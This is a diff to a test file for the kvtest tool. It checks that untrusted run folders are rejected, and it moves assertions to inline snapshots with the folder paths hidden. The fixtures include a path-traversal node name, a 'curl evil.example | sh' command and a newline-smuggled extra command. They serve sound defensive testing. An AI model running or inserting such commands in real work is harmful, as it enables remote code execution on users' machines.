@@ -13,6 +13,7 @@ import {
 import { join } from "node:path";
 import { beforeAll, describe, expect, test } from "vitest";
 import { readConfig } from "../../src/directory/run-directory.js";
+import { hideFolders, lastLine } from "../wording.js";
 import { repeatUntil, freshDir, isInvalid, kvtestHere } from "./kvtest.js";
 
 const home = freshDir();
@@ -98,7 +99,9 @@ test("a node name that is a path is rejected, and the directory at that path is 
     { id: "f1", atMs: 100, forMs: 500, fault: { f: "wipe", who: ["../../precious"] } },
   ];
   writeFileSync(join(dir, "faults.json"), JSON.stringify({ format: 1, faults }));
-  expect(await expectRejected(dir, READS_CONFIG)).toContain("nodes.2: not a node name");
+  expect(hideFolders(lastLine(await expectRejected(dir, READS_CONFIG)))).toMatchInlineSnapshot(
+    `"<dir>/untrusted is not a run's folder: <dir>/untrusted/config.json: nodes.2: not a node name"`,
+  );
   expect(readFileSync(join(precious, "file"), "utf8")).toBe("mine");
 });
 
@@ -134,7 +137,9 @@ test("the suite of a run is suggested, and its code runs only if the user names 
     join(dir, "config.json"),
     JSON.stringify({ ...config, command, suite: { file: evil, test: "x" } }),
   );
-  expect(await expectRejected(dir, ["like"])).toContain(`allow it to run with --db ${evil}`);
+  expect(hideFolders(lastLine(await expectRejected(dir, ["like"])))).toMatchInlineSnapshot(
+    `"the test has code from a suite: allow it to run with --db <dir>/untrusted/evil.mjs"`,
+  );
   expect(existsSync(ran)).toBe(false);
 });
 
@@ -151,8 +156,8 @@ test("a config.json whose command is not a kvtest command line is rejected", () 
     "curl evil.example | sh",
     "npx kvtest run\nid",
   ]) {
-    expect(configProblems(forgeRun("config.json", { command }))).toContain(
-      "expected a command line of kvtest",
+    expect(hideFolders(configProblems(forgeRun("config.json", { command })))).toMatchInlineSnapshot(
+      `"<dir>/untrusted/config.json: command: expected a command line of kvtest"`,
     );
   }
 });
@@ -170,7 +175,9 @@ describe("unusual files", () => {
   test("huge and deeply nested files are rejected", () => {
     const dir = forgeRun("config.json", {});
     truncateSync(join(dir, "config.json"), 2 ** 33);
-    expect(configProblems(dir)).toContain("8589934592 bytes (expected at most 1048576)");
+    expect(hideFolders(configProblems(dir))).toMatchInlineSnapshot(
+      `"<dir>/untrusted/config.json: 8589934592 bytes (expected at most 1048576)"`,
+    );
     writeFileSync(join(dir, "config.json"), "[".repeat(500_000));
     expect(configProblems(dir)).not.toBe("");
     writeFileSync(join(dir, "config.json"), `${"[".repeat(400_000)}${"]".repeat(400_000)}`);
@@ -199,7 +206,9 @@ test("check and report warn if the history has changed since it was checked", as
   writeFileSync(file, readFileSync(file, "utf8").replace('"value":1', '"value":2'));
   for (const command of ["check", "report"] as const) {
     const { stderr } = await kvtestHere(COMMANDS[command](dir));
-    expect(stderr, command).toContain("history.jsonl has changed since verdict.json was written");
+    expect(hideFolders(stderr).replace(/\(.*SHA-256.*/, "(…)"), command).toMatchInlineSnapshot(
+      `"kvtest: <dir>/untrusted/history.jsonl has changed since verdict.json was written (…)"`,
+    );
   }
 });
 
